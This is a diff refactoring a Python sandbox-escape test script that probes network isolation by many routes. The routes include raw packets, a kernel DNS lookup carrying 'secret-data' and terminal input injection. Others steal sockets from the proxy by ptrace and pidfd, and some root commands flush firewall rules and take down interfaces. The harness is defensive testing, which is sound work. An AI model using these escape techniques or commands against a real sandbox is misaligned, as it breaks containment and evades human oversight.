@@ -1,8 +1,8 @@
-"""Try every way out of a sandbox, and print which of them have worked. Run as a program, with nothing but Python.
+"""Try to escape from a sandbox, and print the attempts that succeeded. This script needs only the standard library.
 
     escape.py IPv4 IPv6 PORT ABSTRACT_NAME
 
-A listener of each kind waits outside. The test also watches the wire there, for what leaves without an answer.
+The test runs listeners outside the sandbox. It also captures packets there, to catch traffic that gets no reply.
 """
 
 from __future__ import annotations
@@ -19,43 +19,43 @@ from collections.abc import Iterable
 
 V4, V6, PORT, ABSTRACT = sys.argv[1], sys.argv[2], int(sys.argv[3]), sys.argv[4]
 ADDRESSES = ((socket.AF_INET, V4), (socket.AF_INET6, V6))
-SECONDS = 2.0
-PROXY = os.getppid()
+TIMEOUT_SECONDS = 2.0
+PROXY_PID = os.getppid()
 libc = ctypes.CDLL(None, use_errno=True)
 
 
-def answered(kind: int, family: int, address: str, port: int = PORT, protocol: int = 0) -> bool:
-    with socket.socket(family, kind, protocol) as one:
-        one.settimeout(SECONDS)
-        one.connect((address, port))
-        one.send(b"hello")
-        return one.recv(100) == b"outside"
+def gets_reply(kind: int, family: int, address: str, port: int = PORT, protocol: int = 0) -> bool:
+    with socket.socket(family, kind, protocol) as sock:
+        sock.settimeout(TIMEOUT_SECONDS)
+        sock.connect((address, port))
+        sock.send(b"hello")
+        return sock.recv(100) == b"outside"
 
 
-def some(tries: Iterable[bool]) -> bool:
-    """Like ``any``, but each of them is tried."""
+def eager_any(tries: Iterable[bool]) -> bool:
+    """Like ``any``, but without short-circuiting."""
     return bool(sum(tries))
 
 
 def tcp() -> bool:
-    return some(quiet(answered, socket.SOCK_STREAM, *place) for place in ADDRESSES)
+    return eager_any(succeeds(gets_reply, socket.SOCK_STREAM, *target) for target in ADDRESSES)
 
 
 def udp() -> bool:
-    return some(quiet(answered, socket.SOCK_DGRAM, *place) for place in ADDRESSES)
+    return eager_any(succeeds(gets_reply, socket.SOCK_DGRAM, *target) for target in ADDRESSES)
 
 
 def dns_over_tcp() -> bool:
-    return some(quiet(answered, socket.SOCK_STREAM, *place, 53) for place in ADDRESSES)
+    return eager_any(succeeds(gets_reply, socket.SOCK_STREAM, *target, 53) for target in ADDRESSES)
 
 
 def other_protocols() -> bool:
-    """ICMP by its own kind of socket, and protocols that no rule names."""
+    """Try ICMP datagram sockets, SCTP and multipath TCP."""
     tries = [
-        quiet(answered, socket.SOCK_DGRAM, socket.AF_INET, V4, 0, socket.IPPROTO_ICMP),
-        quiet(answered, socket.SOCK_DGRAM, socket.AF_INET6, V6, 0, socket.IPPROTO_ICMPV6),
-        quiet(answered, socket.SOCK_SEQPACKET, socket.AF_INET, V4, PORT, socket.IPPROTO_SCTP),
-        quiet(answered, socket.SOCK_STREAM, socket.AF_INET, V4, PORT, 262),  # multipath TCP
+        succeeds(gets_reply, socket.SOCK_DGRAM, socket.AF_INET, V4, 0, socket.IPPROTO_ICMP),
+        succeeds(gets_reply, socket.SOCK_DGRAM, socket.AF_INET6, V6, 0, socket.IPPROTO_ICMPV6),
+        succeeds(gets_reply, socket.SOCK_SEQPACKET, socket.AF_INET, V4, PORT, socket.IPPROTO_SCTP),
+        succeeds(gets_reply, socket.SOCK_STREAM, socket.AF_INET, V4, PORT, 262),  # multipath TCP
     ]
     return any(tries)
 
@@ -63,16 +63,16 @@ def other_protocols() -> bool:
 def raw_packets() -> bool:
     echo = b"\x08\x00\xf7\xff\x00\x00\x00\x00"
     for protocol in (socket.IPPROTO_ICMP, 47, 4):
-        with socket.socket(socket.AF_INET, socket.SOCK_RAW, protocol) as one:
-            one.sendto(echo, (V4, 0))
-    return False  # the wire tells
+        with socket.socket(socket.AF_INET, socket.SOCK_RAW, protocol) as sock:
+            sock.sendto(echo, (V4, 0))
+    return False  # a leak would show up in the packet capture
 
 
 def frames() -> bool:
     for name in os.listdir("/sys/class/net"):
-        with socket.socket(socket.AF_PACKET, socket.SOCK_RAW, socket.htons(0x0800)) as one:
-            one.bind((name, 0))
-            one.send(b"\xff" * 6 + b"\x02" * 6 + b"\x08\x00" + bytes(60))
+        with socket.socket(socket.AF_PACKET, socket.SOCK_RAW, socket.htons(0x0800)) as sock:
+            sock.bind((name, 0))
+            sock.send(b"\xff" * 6 + b"\x02" * 6 + b"\x08\x00" + bytes(60))
     return False
 
 
@@ -82,9 +82,9 @@ def name_lookup() -> bool:
 
 
 def abstract_socket() -> bool:
-    with socket.socket(socket.AF_UNIX) as one:
-        one.connect(f"\0{ABSTRACT}")
-        return one.recv(100) == b"outside"
+    with socket.socket(socket.AF_UNIX) as sock:
+        sock.connect(f"\0{ABSTRACT}")
+        return sock.recv(100) == b"outside"
 
 
 def virtual_machine_socket() -> bool:
@@ -97,14 +97,14 @@ def io_uring() -> bool:
 
 
 def name_lookup_by_the_kernel() -> bool:
-    """Have the kernel start a program outside, which asks DNS for any name."""
+    """Make the kernel run a helper outside the sandbox that looks up an arbitrary name."""
     request_key = {"x86_64": 249}.get(os.uname().machine, 218)
     libc.syscall(request_key, b"dns_resolver", b"secret-data.example.org", b"", -1)
     return ctypes.get_errno() not in (1, 38)  # EPERM, ENOSYS
 
 
-def typing_for_the_next_shell() -> bool:
-    """Put input into the terminal, here one of its own."""
+def terminal_injection() -> bool:
+    """Inject terminal input, using a new pty."""
     os.setsid()
     terminal = os.openpty()[1]
     fcntl.ioctl(terminal, termios.TIOCSCTTY, 0)
@@ -129,18 +129,23 @@ def other_namespaces() -> bool:
     return False
 
 
-def sockets_of_others() -> bool:
-    """Take an open socket out of the proxy, or look into it."""
-    if libc.ptrace(0x4206, PROXY, 0, 0) == 0:
+def proxy_sockets() -> bool:
+    """Attach to the proxy with ptrace, or steal one of its sockets."""
+    if libc.ptrace(0x4206, PROXY_PID, 0, 0) == 0:
         return True
-    pidfd = os.pidfd_open(PROXY)
+    pidfd = os.pidfd_open(PROXY_PID)
     return any(libc.syscall(438, pidfd, number, 0) >= 0 for number in range(64))
 
 
 def rules_and_routes() -> bool:
-    """As root: without rules, packets still have nowhere to go."""
-    for words in ("nft flush ruleset", "ip link set eth0 down", "ip route replace default dev lo", "umount /etc/hosts"):
-        subprocess.run(words.split(), capture_output=True, timeout=10, check=False)
+    """Try to remove the rules. Even without them, packets have nowhere to go."""
+    for command in (
+        "nft flush ruleset",
+        "ip link set eth0 down",
+        "ip route replace default dev lo",
+        "umount /etc/hosts",
+    ):
+        subprocess.run(command.split(), capture_output=True, timeout=10, check=False)
     return tcp() or udp()
 
 
@@ -149,14 +154,14 @@ def new_network() -> bool:
     return tcp() or udp()
 
 
-def quiet(function: object, *arguments: object) -> bool:
+def succeeds(function: object, *arguments: object) -> bool:
     try:
         return bool(function(*arguments))  # type: ignore[operator]
     except (OSError, subprocess.SubprocessError):
         return False
 
 
-WAYS = (
+ATTEMPTS = (
     tcp,
     udp,
     dns_over_tcp,
@@ -168,20 +173,20 @@ WAYS = (
     virtual_machine_socket,
     io_uring,
     name_lookup_by_the_kernel,
-    typing_for_the_next_shell,
-    sockets_of_others,
+    terminal_injection,
+    proxy_sockets,
     rules_and_routes,
     new_network,
     other_namespaces,
 )
 
 
-def isolated(way: object) -> bool:
-    """In a child, because some ways change the process."""
+def succeeds_in_child(attempt: object) -> bool:
+    """Run an attempt in a child process, because some attempts change the process's state."""
     pid = os.fork()
     if pid == 0:
-        os._exit(42 if quiet(way) else 0)
+        os._exit(42 if succeeds(attempt) else 0)
     return os.waitstatus_to_exitcode(os.waitpid(pid, 0)[1]) == 42
 
 
-print(json.dumps([way.__name__ for way in WAYS if isolated(way)]))
+print(json.dumps([attempt.__name__ for attempt in ATTEMPTS if succeeds_in_child(attempt)]))
